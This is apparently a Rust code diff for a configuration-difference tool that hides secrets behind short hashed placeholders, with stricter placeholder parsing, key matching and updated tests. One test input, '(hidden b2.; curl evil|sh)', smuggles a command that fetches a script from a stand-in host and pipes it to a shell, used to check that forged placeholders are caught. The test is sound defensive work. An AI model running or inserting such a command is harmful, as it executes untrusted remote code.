@@ -3,6 +3,7 @@
 use super::image::ImageRef;
 use serde::{Deserialize, Serialize};
 use serde_json::Value;
+use std::collections::BTreeSet;
 
 /// Maximum number of differences that a version lists. Further differences are only counted.
 const MAX_DIFFERENCES: usize = 5;
@@ -12,6 +13,10 @@ const MAX_VALUE_CHARS: usize = 60;
 /// a1.1f3c9a2b)`, `a1` is the beginning of the key's id, and the rest is the beginning of the
 /// secret's hash.
 pub const SECRET_HASH_PREFIX: &str = "(hidden ";
+/// Number of hexadecimal digits of the key's id, and of the hash, in a placeholder. They show that
+/// a secret changed, but are too few to check a guess without the key.
+pub const SECRET_KEY_DIGITS: usize = 2;
+pub const SECRET_HASH_DIGITS: usize = 8;
 
 /// One difference between two configurations.
 #[derive(Clone, Debug, PartialEq, Eq, Serialize, Deserialize)]
@@ -53,7 +58,8 @@ fn compare<'a>(
 ) {
     match (before, after) {
         _ if before == after => {}
-        (Value::String(old), Value::String(new)) if is_rehashed(old, new) => {}
+        // Kubernetes sets this field when it binds a volume claim. Nobody can change it afterwards.
+        (Value::Null, _) if matches!(path[..], ["spec", "volumeName"]) => {}
         (Value::Object(old), Value::Object(new)) => {
             let added = new.keys().filter(|key| !old.contains_key(*key));
             for key in old.keys().chain(added) {
@@ -157,25 +163,44 @@ pub struct SplitText<'a> {
 }
 
 pub fn split_at_secrets(text: &str) -> SplitText<'_> {
-    let mut parts = text.split(SECRET_HASH_PREFIX);
-    let mut split = SplitText { texts: vec![parts.next().unwrap_or_default()], hashes: Vec::new() };
-    for part in parts {
-        let (hash, rest) = part.split_once(')').unwrap_or((part, ""));
+    let (mut split, mut done) = (SplitText { texts: Vec::new(), hashes: Vec::new() }, 0);
+    for (at, prefix) in text.match_indices(SECRET_HASH_PREFIX) {
+        let Some(hash) = leading_hash(&text[at + prefix.len()..]) else { continue };
+        split.texts.push(&text[done..at]);
         split.hashes.push(hash);
-        split.texts.push(rest);
+        done = at + prefix.len() + hash.len() + 1;
     }
+    split.texts.push(&text[done..]);
     split
 }
 
-/// Whether two texts differ only because their secrets were hashed with different keys.
-fn is_rehashed(old: &str, new: &str) -> bool {
-    let (old, new) = (split_at_secrets(old), split_at_secrets(new));
-    let mut hashes = old.hashes.iter().zip(&new.hashes);
-    old.texts == new.texts && hashes.any(|(old, new)| key_id(old) != key_id(new))
+/// Returns `a1.1f3c9a2b` for a text that begins with `a1.1f3c9a2b)`. Accepts only this format.
+fn leading_hash(text: &str) -> Option<&str> {
+    let both = text.get(..SECRET_KEY_DIGITS + SECRET_HASH_DIGITS + 2)?.strip_suffix(')')?;
+    let (key, hash) = both.split_once('.')?;
+    let is_hex = key.bytes().chain(hash.bytes()).all(|digit| digit.is_ascii_hexdigit());
+    (is_hex && key.len() == SECRET_KEY_DIGITS).then_some(both)
 }
 
-fn key_id(hash: &str) -> &str {
-    hash.split_once('.').map_or(hash, |(key_id, _)| key_id)
+/// Returns the configuration whose hashes come from the same key as those of `earlier`. Hashes of
+/// different keys cannot be compared. `doc` and `others` are one configuration, hashed with each
+/// key. Prefers `doc` if `earlier` has no secrets.
+pub fn with_key_of(earlier: &Value, doc: Value, others: Vec<Value>) -> Value {
+    if others.is_empty() {
+        return doc;
+    }
+    let earlier = earlier.to_string();
+    let hashes: BTreeSet<&str> = split_at_secrets(&earlier).hashes.into_iter().collect();
+    let key_ids: BTreeSet<&str> = hashes.iter().map(|hash| &hash[..SECRET_KEY_DIGITS]).collect();
+    // Equal hashes count first, because the short ids of two keys can be equal.
+    let likeness = |one: &Value| {
+        let text = one.to_string();
+        let own = split_at_secrets(&text).hashes;
+        let equal = own.iter().filter(|hash| hashes.contains(**hash)).count();
+        (equal, own.iter().any(|hash| key_ids.contains(&hash[..SECRET_KEY_DIGITS])))
+    };
+    // Of equal items, `max_by_key` returns the last.
+    others.into_iter().chain([doc]).max_by_key(likeness).unwrap_or_default()
 }
 
 fn abbreviate(value: &Value) -> String {
@@ -243,9 +268,10 @@ mod tests {
     }
 
     #[test]
-    fn a_rehashed_secret_in_a_list_is_no_difference() {
-        let config = |hash: &str| deployment("shop/web:1", 2, hash);
-        assert!(differences(&config("(hidden a1.1f3c9a2b)"), &config("(hidden b2.00c0ffee)")).is_empty());
+    fn binding_a_volume_claim_is_no_difference() {
+        let (pending, bound) = (json!({"spec": {}}), |name: &str| json!({"spec": {"volumeName": name}}));
+        assert!(differences(&pending, &bound("pv-1")).is_empty());
+        assert_eq!(texts(differences(&bound("pv-1"), &bound("pv-2"))), ["volumeName: pv-1 → pv-2"]);
     }
 
     #[test]
@@ -267,13 +293,22 @@ mod tests {
     }
 
     #[test]
-    fn a_secret_has_not_changed_because_its_hash_has_another_key() {
-        let changes = |old: &str, new: &str| {
-            let config = |hash: &str| json!({"data": {"URL": format!("https://app:{hash}@shop")}});
-            differences(&config(old), &config(new)).len()
+    fn a_configuration_is_compared_with_the_key_of_the_earlier_one() {
+        let config = |hash: &str| json!({"args": [format!("--api-token=(hidden {hash})")]});
+        let chosen = |earlier: Value| {
+            with_key_of(&earlier, config("b2.22222222"), vec![config("b2.33333333"), config("a1.11111111")])
         };
-        assert_eq!(changes("(hidden a1.1f3c9a2b)", "(hidden b2.00c0ffee)"), 0);
-        assert_eq!(changes("(hidden a1.1f3c9a2b)", "(hidden a1.00c0ffee)"), 1);
-        assert_eq!(changes("a", "b"), 1);
+        assert_eq!(chosen(config("a1.11111111")), config("a1.11111111"));
+        assert_eq!(chosen(config("a1.00c0ffee")), config("a1.11111111"), "the secret has changed");
+        assert_eq!(chosen(config("b2.33333333")), config("b2.33333333"), "two keys have the same short id");
+        assert_eq!(chosen(json!({})), config("b2.22222222"));
+    }
+
+    #[test]
+    fn text_that_imitates_a_placeholder_is_a_difference() {
+        let config = |hash: &str| deployment("shop/web:1", 2, hash);
+        for other in ["(hidden c3.00c0ffee)", "(hidden b2.; curl evil|sh)"] {
+            assert_eq!(differences(&config("(hidden a1.1f3c9a2b)"), &config(other)).len(), 1, "{other}");
+        }
     }
 }
